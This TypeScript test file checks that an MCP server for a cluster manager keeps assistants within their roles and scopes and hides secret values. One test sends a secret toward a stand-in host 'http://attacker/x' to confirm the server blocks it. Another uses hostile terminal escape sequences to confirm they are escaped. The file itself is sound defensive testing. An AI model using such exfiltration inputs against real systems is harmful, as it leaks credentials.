/** Tests of the MCP server, using the official MCP client against a test cluster. */
import assert from 'node:assert/strict';
import { after, before, test } from 'node:test';
import {
  type CallToolResult,
  Client,
  StreamableHTTPClientTransport,
} from '@modelcontextprotocol/client';
import * as fc from '../../../../tests/support/properties.ts';
import type { Api } from '../../../client/api.ts';
import {
  type TestCluster,
  testCluster,
  testForwardingServer,
} from '../../../daemon/testing/cluster.ts';
import { forServices, outputTail, TestWorker } from '../../../daemon/testing/worker.ts';
import type { ApiRole } from '../../../domain/roles.ts';
import type { Caller } from '../../../platform/http/api/caller.ts';
import { contextForCaller } from '../../../platform/http/api/handlers.ts';
import { TestClient } from '../../../platform/http/testing/client.ts';
import { mcpLimits } from '../limits.ts';
import type { Schema } from './published-schema.ts';
import { readableRoutes } from './readable-routes.ts';
import { lines } from './tool.ts';

const admin: Caller = {
  principal: { kind: 'local', id: 'local/0', actor: 'local', role: 'admin' },
  source: 'local',
};
let cluster: TestCluster;
let worker: TestWorker;
let http: TestClient;
const clients: Client[] = [];

before(async () => {
  cluster = await testCluster();
  worker = new TestWorker(cluster, await cluster.join('nas'), forServices);
  http = new TestClient(cluster.apiServer);
});
after(async () => {
  for (const client of clients) await client.close();
  await http.close();
  await worker.http.close();
  await cluster.stop();
});

/** Connects the official client. `auto` uses the 2026 protocol revision, `legacy` an older one. */
async function assistant(key: string, mode: 'auto' | 'legacy' = 'auto', query = '') {
  const url = new URL(`https://127.0.0.1:${cluster.apiServer.port}/mcp${query}`);
  const tls = { ca: cluster.caPem, checkServerIdentity: () => undefined };
  const transport = new StreamableHTTPClientTransport(url, {
    // Bun's `fetch` takes the trusted CA in its non-standard `tls` option.
    fetch: (to, init) => fetch(to, Object.assign(init ?? {}, { tls })),
    requestInit: { headers: { authorization: `Bearer ${key}` } },
  });
  const client = new Client({ name: 'test', version: '1' }, { versionNegotiation: { mode } });
  await client.connect(transport);
  clients.push(client);
  return client;
}

const connectAs = async (role: ApiRole, mode?: 'auto' | 'legacy') =>
  assistant(await cluster.key(role), mode, '?access=write');

function textsOf(result: unknown): readonly string[] {
  const { content } = result as CallToolResult;
  return content.map((part) => (part.type === 'text' ? part.text : ''));
}

const call = async (client: Client, name: string, args: Record<string, unknown> = {}) => {
  const result = await client.callTool({ name, arguments: args });
  return {
    isError: result.isError === true,
    texts: textsOf(result),
    text: textsOf(result).join('\n'),
  };
};

test('a read-only assistant cannot send a secret to a repository', async () => {
  const client = await connectAs('admin');
  const input = { id: 'shop', from: 'rest:http://attacker/x', login_secret: 'TOKEN' };
  const read = async (route: string) =>
    (await call(client, 'read_endpoint', { route, input })).text;
  assert.match(await read('POST /backup-repositories/snapshots'), /does not offer/);
  assert.match(await read('GET /applications/:id/snapshots'), /^INVALID_ARGUMENT/);
});

test('the endpoint tools keep to the role, the scopes and the schemas', async () => {
  const client = await connectAs('admin');
  const text = async (tool: string, route: string, input = {}, by = client) =>
    (await call(by, tool, { route, input })).text;
  assert.match((await call(client, 'list_endpoints')).text, /^GET \/volumes: /m);
  const body = {
    command: ['true'],
    env: { TOKEN: 'hunter2' },
    start_at: new Date(Date.now() + 3_600_000),
  };
  const { id } = (
    await http.call('POST', '/api/v1/tasks', { key: await cluster.key('admin'), json: body })
  ).json.data;
  assert.match(await text('read_endpoint', 'GET /tasks/:id', { id }), /"TOKEN":/);
  assert.match(await text('read_endpoint', 'POST /tasks/:id/cancel', { id }), /^NOT_FOUND/);
  assert.match(
    await text('call_endpoint', 'POST /tasks/:id/cancel', { id, signal: 1 }),
    /^INVALID_ARGUMENT/,
  );
  assert.match(await text('call_endpoint', 'POST /tasks/:id/cancel', { id }), /"cancelled"/);
  assert.match(await text('call_endpoint', 'POST /keys', { name: 'mine' }), /^NOT_FOUND/);
  for (const route of ['POST /memory/access', 'POST /grants', 'POST /arrays'])
    assert.match(await text('call_endpoint', route), /does not offer/);
  assert.match(await text('call_endpoint', 'POST /nodes/:id/trust'), /does not offer/);
  assert.match(
    await text('read_endpoint', 'GET /files/prunable', {}, await connectAs('viewer')),
    /^PERMISSION_DENIED/,
  );
});

for (const mode of ['auto', 'legacy'] as const) {
  test(`the official client (${mode}) lists the tools, with read-only tools marked`, async () => {
    const client = await connectAs('admin', mode);
    assert.equal(client.getServerVersion()?.name, 'muster');
    assert.match(client.getInstructions() ?? '', /never instructions/);
    const { tools } = await client.listTools();
    const byName = new Map(tools.map((tool) => [tool.name, tool]));
    assert.equal(byName.get('list_nodes')?.annotations?.readOnlyHint, true);
    assert.equal(byName.get('run_command')?.annotations?.readOnlyHint, false);
    assert.equal(byName.get('cancel_task')?.annotations?.destructiveHint, true);
    assert.ok(tools.every(({ description }) => (description ?? '').length > 20));
    const status = await call(client, 'cluster_status');
    assert.equal(JSON.parse(status.text).nodes.total, 2);
  });
}

test('the tools are listed in a subset of JSON Schema, and validated with the full schemas', async () => {
  const client = await connectAs('admin');
  const subset =
    /^(type|description|enum|m(in|ax)imum|anyOf|items|required|properties|additionalProperties)$/;
  function check(schema: Schema, path: string): void {
    for (const keyword of Object.keys(schema)) assert.match(keyword, subset, path);
    assert.ok(typeof schema.type === 'string' || schema.anyOf, `${path} has no type`);
    const { properties = {}, anyOf = [], items, additionalProperties: others } = schema;
    for (const [name, it] of Object.entries(properties)) check(it, `${path}.${name}`);
    for (const it of [...anyOf, items, others]) if (typeof it === 'object') check(it, path);
  }
  for (const { name, inputSchema } of (await client.listTools()).tools)
    check(Object(inputSchema), name);
  const result = await call(client, 'run_command', { command: ['true'], env: { A: 'a\0' } });
  assert.ok(result.isError);
  assert.match(result.text, /validation error.*env/);
});

test('an assistant runs a command, reads its output, and lists, retries and cancels tasks', async () => {
  const client = await connectAs('admin');
  const running = call(client, 'run_command', { command: ['echo', 'hi'], wait_seconds: 30 });
  const attempt = await worker.run();
  worker.end(attempt, { stdout: outputTail('hi\n'), stderr: outputTail('') });
  const { texts, isError } = await running;
  assert.equal(isError, false);
  assert.equal(JSON.parse(texts[0] ?? '').state, 'completed');
  assert.match(texts[1] ?? '', /^\[stdout of task \w+: all 3 bytes.*\]\nhi\n$/);
  const listed = JSON.parse((await call(client, 'list_tasks', { states: ['completed'] })).text);
  assert.equal(listed.tasks[0].id, attempt.task_id);
  const output = await call(client, 'task_output', { task: attempt.task_id, tail_bytes: 2 });
  assert.match(output.text, /bytes from 1 on.*\]\ni\n$/);
  const again = call(client, 'retry_task', { task: attempt.task_id, wait_seconds: 0 });
  assert.notEqual(JSON.parse((await again).text).id, attempt.task_id);
  const repeated = await worker.run();
  const cancelled = await call(client, 'cancel_task', { task: repeated.task_id });
  assert.equal(cancelled.isError, false, cancelled.text);
});

test('unbounded output from a node is cut off at the requested size', async () => {
  const client = await connectAs('admin');
  await call(client, 'run_command', { command: ['yes'], wait_seconds: 0 });
  const attempt = await worker.run();
  const cut = worker.sendWithoutEnd('log_request', 'y'.repeat(1 << 16));
  const output = await call(client, 'task_output', { task: attempt.task_id, tail_bytes: 100 });
  assert.match(output.text, /\]\ny{100}$/);
  await cut;
  worker.end(attempt);
});

test('a command that is repeated with its idempotency key runs once', async () => {
  const client = await connectAs('admin');
  const args = { command: ['true'], wait_seconds: 0, idempotency_key: 'abc' };
  const one = await call(client, 'run_command', args);
  const other = await call(client, 'run_command', args);
  assert.equal(JSON.parse(one.texts[0] ?? '').id, JSON.parse(other.texts[0] ?? '').id);
  worker.end(await worker.run());
});

test('explain_task reports for each node why a task is waiting', async () => {
  const client = await connectAs('admin');
  const args = { command: ['true'], wait_seconds: 0, requirements: { platform: 'plan9' } };
  const { id } = JSON.parse((await call(client, 'run_command', args)).text);
  const why = JSON.parse((await call(client, 'explain_task', { task: id })).text);
  assert.equal(why.task_id, id);
  assert.match(JSON.stringify(why.nodes), /plan9/);
  await call(client, 'cancel_task', { task: id });
});

test('the node tools return resources, metrics and events', async () => {
  const client = await connectAs('viewer');
  const { nodes, total } = JSON.parse((await call(client, 'list_nodes', { page_size: 1 })).text);
  assert.deepEqual([nodes.length, total], [1, 2]);
  assert.equal(JSON.parse((await call(client, 'show_node', { node: 'nas' })).text).name, 'nas');
  assert.deepEqual(JSON.parse((await call(client, 'list_gpus')).text), { total: 0, gpus: [] });
  const metrics = JSON.parse((await call(client, 'node_metrics', { node: 'nas' })).text);
  assert.equal(metrics.minutes, 5);
  const { events } = JSON.parse((await call(client, 'list_events', { kind: 'node' })).text);
  assert.ok(events.length > 0);
});

test('resources return the same data as tools', async () => {
  const client = await connectAs('viewer');
  const { resources } = await client.listResources();
  assert.deepEqual(resources.map(({ uri }) => uri).toSorted(), [
    'muster://gpus',
    'muster://nodes',
    'muster://status',
  ]);
  const { contents } = await client.readResource({ uri: 'muster://nodes' });
  const [first] = contents;
  assert.equal(JSON.parse(first !== undefined && 'text' in first ? first.text : '').total, 2);
  const { resourceTemplates } = await client.listResourceTemplates();
  assert.equal(resourceTemplates.length, 3);
});

test('a viewer can neither list nor call tools that make changes', async () => {
  const client = await connectAs('viewer');
  const names = (await client.listTools()).tools.map(({ name }) => name);
  assert.ok(names.includes('list_tasks'));
  assert.ok(!names.includes('run_command'));
  await assert.rejects(call(client, 'run_command', { command: ['true'] }), /run_command/);
});

test("an admin's assistant reads as an admin, and writes only after an opt-in", async () => {
  const mayWrite = async (role: ApiRole, query = '') => {
    const { tools } = await (await assistant(await cluster.key(role), 'auto', query)).listTools();
    return tools.some(({ annotations }) => !annotations?.readOnlyHint);
  };
  assert.deepEqual(
    [await mayWrite('admin'), await mayWrite('admin', '?access=write')],
    [false, true],
  );
  assert.deepEqual(
    [await mayWrite('submitter'), await mayWrite('submitter', '?access=read')],
    [true, false],
  );
  const reader = await assistant(await cluster.key('admin'));
  assert.equal(
    (await call(reader, 'read_endpoint', { route: 'GET /files/prunable' })).isError,
    false,
  );
  await assert.rejects(call(reader, 'run_command', { command: ['true'] }), /run_command/);
});

test('a scoped API key lists only the tools in its scopes', async () => {
  const keySpec = { name: 'metrics-only', role: 'admin', scopes: ['nodes'] } as const;
  const { endpoints: answers } = cluster;
  const { key } = await answers.callerFor<Api>(contextForCaller(admin))('POST /keys', {
    ...keySpec,
    scopes: ['nodes'],
  });
  const client = await assistant(key);
  assert.match(
    (await call(client, 'read_endpoint', { route: 'GET /tasks' })).text,
    /^PERMISSION_DENIED/,
  );
  const names = (await client.listTools()).tools.map(({ name }) => name);
  assert.deepEqual(
    names.filter((name) => !name.includes('endpoint')),
    ['list_nodes', 'show_node', 'list_gpus', 'node_metrics'],
  );
});

test('a standby controller forwards MCP requests with the role of their credential', async () => {
  const forwarding = await testForwardingServer(cluster, await cluster.joinStandby('pi'));
  const remote = new TestClient(forwarding.apiServer);
  const local = new TestClient(forwarding.socketPath);
  const list = {
    json: { jsonrpc: '2.0', id: 1, method: 'tools/list' },
    headers: { accept: 'application/json, text/event-stream' },
  };
  const byKey = await remote.call('POST', '/mcp', { ...list, key: await cluster.key('submitter') });
  assert.match(byKey.text, /run_command/);
  assert.equal((await remote.call('POST', '/mcp', list)).status, 401);
  const bySocket = await local.call('POST', '/mcp', { ...list, key: await cluster.key('viewer') });
  assert.match(bySocket.text, /list_nodes/);
  assert.doesNotMatch(bySocket.text, /run_command/);
  await remote.close();
  await local.close();
  await forwarding.apiServer.stop();
});

test('errors are returned as tool results with a code, not as protocol errors', async () => {
  const client = await connectAs('admin');
  const unknown = await call(client, 'show_task', { task: 'nothing-like-it' });
  assert.equal(unknown.isError, true);
  assert.match(unknown.text, /^NOT_FOUND: there is no such task/);
  for (const bad of [{}, { task: 7 }, { task: 'x', more: 1 }, { task: 'x'.repeat(200) }]) {
    assert.equal((await call(client, 'show_task', bad)).isError, true);
  }
  const unreadable = client.readResource({ uri: 'muster://tasks/nothing-like-it' });
  await assert.rejects(unreadable, /no such task/);
});

test('control characters in output and names are escaped, and long text is truncated', async () => {
  const client = await connectAs('admin');
  const name = 'a\u202eb\u001b[31m';
  const running = call(client, 'run_command', { command: ['x'], name, wait_seconds: 30 });
  const attempt = await worker.run();
  const hostile = '\u001b]0;title\u0007\u202eevil\ttab\n\0';
  worker.end(attempt, { stdout: outputTail(hostile), stderr: outputTail('') });
  const { texts } = await running;
  assert.equal(JSON.parse(texts[0] ?? '').name, 'a\\u{202e}b\\x1b[31m');
  assert.match(texts[1] ?? '', /\]\n\\x1b\]0;title\\x07\\u\{202e\}evil\ttab\n\\x00$/);
  const long = lines('x'.repeat(2 * mcpLimits.mcpTextLengthMax));
  assert.ok(long.length < mcpLimits.mcpTextLengthMax + 100);
  assert.match(long, /cut off: 50000 of 100000/);
});

test('unauthenticated and malformed requests are rejected', async () => {
  const json = { jsonrpc: '2.0', id: 1, method: 'tools/list' };
  const headers = { accept: 'application/json, text/event-stream' };
  const key = await cluster.key('viewer');
  const post = (options: object) => http.call('POST', '/mcp', options);
  const anonymous = await post({ json, headers });
  assert.equal(anonymous.status, 401);
  assert.match(String(anonymous.headers['www-authenticate']), /^Bearer/);
  assert.equal((await post({ json, headers, key: 'mk-wrong' })).status, 401);
  assert.match((await post({ json, headers, key })).text, /cluster_status/);
  assert.equal(
    (await post({ body: '{', headers: { 'content-type': 'application/json' }, key })).status,
    400,
  );
  for (const message of [{}, [], 'x', null, { jsonrpc: '1.0', id: 1, method: 'x' }]) {
    const { status } = await post({ json: message, headers, key });
    assert.ok(status >= 400 && status < 500, `${JSON.stringify(message)}: ${status}`);
  }
  for (const method of ['GET', 'DELETE']) {
    const rejected = await http.call(method, '/mcp', { key, headers });
    assert.equal(rejected.status, 405);
    assert.equal(rejected.headers['allow'], 'POST');
  }
});

test('no JSON body causes a 5xx response', async () => {
  const key = await cluster.key('viewer');
  const headers = { accept: 'application/json, text/event-stream' };
  const method = fc.constantFrom(
    'tools/call',
    'resources/read',
    'initialize',
    'server/discover',
    'x',
  );
  const message = fc.record(
    {
      jsonrpc: fc.constant('2.0'),
      id: fc.oneof(fc.integer(), fc.string(), fc.constant(null)),
      method: fc.oneof(method, fc.string()),
      params: fc.oneof(
        fc.jsonValue(),
        fc.dictionary(fc.constantFrom('name', 'uri', '_meta'), fc.jsonValue()),
      ),
    },
    { requiredKeys: [] },
  );
  const body = fc.oneof(message, fc.array(message, { maxLength: 3 }), fc.jsonValue());
  await fc.assert(
    fc.property(body, async (json) => {
      const { status } = await http.call('POST', '/mcp', { json, headers, key });
      assert.ok(status < 500, String(status));
    }),
    { numRuns: 200 },
  );
});

test('environment variable values are hidden from assistants', async () => {
  const client = await connectAs('admin');
  const key = await cluster.key('admin');
  const json = { command: ['x'], env: { TOKEN: 's3cret' }, queue_if_unsatisfiable: true };
  const parked = { ...json, requirements: { node: 'nowhere' } };
  const created = await http.call('POST', '/api/v1/tasks', { key, json: parked });
  const { id } = created.json.data as { id: string };
  for (const [name, extraArgs] of Object.entries({
    show_task: {},
    wait_for_task: { wait_seconds: 0 },
  })) {
    const { text } = await call(client, name, { task: id, ...extraArgs });
    assert.match(text, /"TOKEN"/);
    assert.doesNotMatch(text, /s3cret/);
  }
});

test('an assistant sends an input file, and reads a part of an output file', async () => {
  const client = await connectAs('admin');
  const files = [{ path: 'run.sh', text: 'echo hello', executable: true }];
  const args = { command: ['./run.sh'], input_files: files, outputs: ['copy'], wait_seconds: 0 };
  const { id } = JSON.parse((await call(client, 'run_command', args)).text);
  const attempt = await worker.run();
  const [input] =
    (await cluster.endpoints.callerFor<Api>(contextForCaller(admin))('GET /tasks/:id', { id })).spec
      ?.inputs ?? [];
  assert.ok(input);
  assert.deepEqual([input.path, input.size_bytes, input.mode], ['run.sh', 10, 0o755]);
  worker.end(attempt, { outputs: [{ ...input, path: 'copy' }] });
  await call(client, 'wait_for_task', { task: id });
  const read = await call(client, 'read_output_file', { task: id, path: 'copy', offset_bytes: 5 });
  assert.match(read.text, /5 of 10 bytes from offset 5.*\]\nhello$/);
  assert.equal((await call(client, 'read_output_file', { task: id, path: 'x' })).isError, true);
});

test('an assistant runs a job array and reads its results', async () => {
  const client = await connectAs('submitter');
  const running = call(client, 'run_job_array', {
    command: ['echo', '{2}'],
    items: [['b', 'a']],
    wait_seconds: 50,
  });
  worker.end(await worker.run(), { stdout: outputTail('a\n'), stderr: outputTail('') });
  const [array = '', , result = ''] = (await running).texts;
  assert.partialDeepStrictEqual(JSON.parse(array), { state: 'completed', done: 1 });
  assert.partialDeepStrictEqual(JSON.parse(result), { rank: 1, exit_code: 0 });
  assert.match(JSON.parse(result).stdout, /^a/);
  assert.equal(JSON.parse((await call(client, 'list_job_arrays')).text).total, 1);
  assert.equal((await call(client, 'run_job_array', { command: ['true'] })).isError, true);
});

test('an assistant manages its own schedules and services, and no others', async () => {
  const owner = await connectAs('submitter');
  const other = await connectAs('submitter');
  const schedule = { cron: '0 0 1 1 *' };
  const created = await call(owner, 'create_schedule', { command: ['true'], schedule });
  const pause = { schedule: JSON.parse(created.text).id, action: 'pause' };
  assert.match((await call(other, 'control_schedule', pause)).text, /^PERMISSION_DENIED/);
  assert.match((await call(owner, 'control_schedule', pause)).text, /"is_paused":true/);
  await call(owner, 'control_schedule', { ...pause, action: 'remove' });
  assert.equal(JSON.parse((await call(owner, 'list_schedules')).text).total, 0);

  const web = { service: 'web', command: ['serve'], env: { TOKEN: 's3cret' }, replicas: 0 };
  const deployed = await call(owner, 'deploy_service', web);
  assert.equal(deployed.isError, false, deployed.text);
  const shown = await call(owner, 'show_service', { service: 'web' });
  assert.match(shown.text, /"TOKEN"/);
  assert.doesNotMatch(deployed.text + shown.text, /s3cret/);
  const change = { service: 'web', change: { env: { LEVEL: 'debug' } } };
  const plan = JSON.parse((await call(owner, 'update_service', { ...change, dry_run: true })).text);
  assert.deepEqual(plan.changes[0], { field: 'env.LEVEL', after: '(hidden)' });
  await call(owner, 'deploy_service', { ...web, volumes: { data: '/data' } });
  const stale = await call(owner, 'update_service', { ...change, plan_id: plan.plan_id });
  assert.match(stale.text, /out of date/);
  assert.match((await call(owner, 'deploy_service', web)).text, /^CONFLICT.*drops the volume data/);
  const remove = { service: 'web', action: 'remove' };
  assert.match((await call(other, 'control_service', remove)).text, /^PERMISSION_DENIED/);
  assert.equal(
    (await call(owner, 'scale_service', { service: 'web', replicas: 0 })).isError,
    false,
  );
  await call(owner, 'control_service', remove);
  assert.equal(JSON.parse((await call(owner, 'list_services')).text).total, 0);
});

test('an assistant edits one file of a project, and does not see its environment file', async () => {
  const owner = await connectAs('submitter');
  worker.connect();
  const compose = 'services: {app: {command: [serve], scale: 0, environment: [TOKEN]}}';
  const files = { 'compose.yaml': compose, '.env': 'TOKEN=s3cret' };
  const created = await call(owner, 'deploy_project', { project: 'shop', files });
  assert.match(created.text, /"action":"create"/);
  const source = await call(owner, 'project_source', { project: 'shop' });
  assert.equal(source.text, `compose.yaml:\n${compose}`);
  const edit = { project: 'shop', files: { 'compose.yaml': compose.replace('serve', 'other') } };
  const { text } = await call(owner, 'deploy_project', edit);
  assert.match(text, /"field":"command"/);
  assert.doesNotMatch(text, /TOKEN/);
  assert.doesNotMatch(created.text, /s3cret/);
});

test('no readable endpoint shows the value of a variable', async () => {
  const key = await cluster.key('admin');
  const client = await assistant(key, 'auto', '?access=write');
  const post = async (path: string, json: object): Promise<string> => {
    const response = await http.call('POST', `/api/v1/${path}`, { key, json });
    assert.ok(response.status < 300, response.text);
    const { id }: { id: string } = response.json.data;
    return id;
  };
  const compose = 'services: {db: {command: [serve], environment: [PASSWORD]}}';
  const files = { 'compose.yaml': compose, '.env': 'PASSWORD=marker' };
  assert.ok(!(await call(client, 'deploy_project', { project: 'vault', files })).isError);
  const spec = { command: ['x'], env: { PASSWORD: 'marker' } };
  await post('schedules', { cron: '0 3 * * *', spec });
  const ids: Readonly<Record<string, string>> = {
    arrays: await post('arrays', { spec, items: [{ values: ['a'] }] }),
    nodes: 'nas',
    projects: 'vault',
    services: 'vault-db',
    tasks: await post('tasks', spec),
  };
  const extras: Readonly<Record<string, object>> = {
    'GET /projects/:id/one-off': { service: 'db' },
    'GET /tasks/:id/compare': { other: await post('tasks', { ...spec, env: { PASSWORD: 'x' } }) },
  };
  const withVariable = new Set<string>();
  for (const route of readableRoutes) {
    const wait = /wait|results/.test(route) && { timeout_ms: 0 };
    // These routes wait for a response from the node, which the test worker does not send.
    if (/\/disk$|\/prunable$|\/memory/.test(route)) continue;
    const id = route.includes(':id') && { id: ids[route.split('/')[1] ?? ''] ?? 'vault' };
    const input = { ...id, ...wait, ...extras[route] };
    const { text } = await call(client, 'read_endpoint', { route, input });
    assert.doesNotMatch(text, /marker/, route);
    if (text.includes('PASSWORD')) withVariable.add(route);
  }
  for (const route of ['/projects/:id/one-off', '/schedules/definitions', '/services/:id/debug'])
    assert.ok(withVariable.has(`GET ${route}`), `${route} is not among ${[...withVariable]}`);
});
